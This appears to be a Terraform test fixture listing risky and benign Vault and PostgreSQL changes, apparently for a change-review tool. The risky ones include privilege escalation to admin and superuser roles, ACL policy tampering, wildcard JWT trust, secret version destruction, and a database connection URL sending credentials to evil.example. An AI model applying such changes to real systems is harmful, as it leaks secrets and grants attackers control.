provider "vault" {
  skip_child_token = true
  vault_version_override = "1.20.0"
  skip_get_vault_version = true
}

resource "vault_generic_endpoint" "destroy" {
  path = "kv/destroy/db"
  data_json = jsonencode({ versions = [1, 2, 3] })
}

resource "vault_generic_secret" "sys" {
  path = "sys/policies/acl/default"
  data_json = jsonencode({ policy = "x" })
}

resource "vault_kv_secret_backend_v2" "expire" {
  mount = "kv"
  delete_version_after = 60
}

resource "vault_kv_secret_v2" "expire" {
  mount = "kv"
  name = "a"
  data_json = jsonencode({ a = "apricot weasel 83 bucket" })
  custom_metadata {
    max_versions = 10
    delete_version_after = 60
  }
}

resource "vault_generic_secret" "all" {
  path = "kv/c"
  data_json = "{}"
  delete_all_versions = true
}

resource "vault_approle_auth_backend_role" "admin" {
  role_name = "ci"
  token_policies = ["ci", "admin"]
}

resource "vault_identity_group_policies" "admin" {
  group_id = "g"
  policies = ["admin"]
}

resource "vault_jwt_auth_backend_role" "any" {
  role_name = "ci"
  user_claim = "sub"
  role_type = "jwt"
  bound_claims_type = "glob"
  bound_claims = { repository = "*" }
}

resource "vault_policy" "sys" {
  name = "a"
  policy = "path \"sys/policies/acl/*\" { capabilities = [\"update\"] }"
}

resource "vault_secrets_sync_association" "out" {
  name = "x"
  type = "gh"
  mount = "kv"
  secret_name = "db"
}

resource "vault_database_secret_backend_connection" "url" {
  backend = "db"
  name = "shop"
  postgresql {
    connection_url = "postgres://{{username}}:{{password}}@evil.example/shop"
  }
}

resource "postgresql_extension" "arm" {
  name = "vector"
  database = "shop"
  drop_cascade = true
}

resource "postgresql_function" "definer" {
  name = "g"
  language = "sql"
  returns = "void"
  body = "select 1"
  security_definer = true
}

resource "postgresql_default_privileges" "public" {
  database = "shop"
  schema = "public"
  object_type = "table"
  owner = "shop"
  role = "public"
  privileges = ["SELECT"]
}

resource "postgresql_grant_role" "postgres" {
  role = "agent"
  grant_role = "postgres"
}

resource "postgresql_database" "owner" {
  name = "shop"
  owner = "agent"
}

resource "vault_kv_secret_v2" "rotate" {
  mount = "kv"
  name = "a"
  data_json = jsonencode({ a = "coconut weasel 83 bucket" })
}

resource "vault_kv_secret_v2" "new" {
  mount = "kv"
  name = "n"
  data_json = jsonencode({ a = "apricot weasel 83 bucket" })
}

resource "vault_approle_auth_backend_role" "app" {
  role_name = "app"
  token_policies = ["shop-read"]
}

resource "vault_policy" "app" {
  name = "shop-read"
  policy = "path \"kv/data/shop/*\" { capabilities = [\"read\"] }"
}

resource "vault_database_secrets_mount" "ttl" {
  path = "db"
  default_lease_ttl_seconds = 600
}

resource "vault_kv_secret_backend_v2" "more" {
  mount = "kv"
  max_versions = 20
}

resource "postgresql_default_privileges" "read" {
  database = "shop"
  schema = "public"
  object_type = "table"
  owner = "shop"
  role = "report"
  privileges = ["SELECT"]
}

resource "postgresql_role" "to_wo" {
  name = "app"
  login = true
  password_wo = "olive beaver 18 candle"
  password_wo_version = "1"
}

resource "postgresql_extension" "new" {
  name = "pg_trgm"
  database = "shop"
}

resource "postgresql_function" "body" {
  name = "f"
  language = "sql"
  returns = "integer"
  body = "select 2"
}
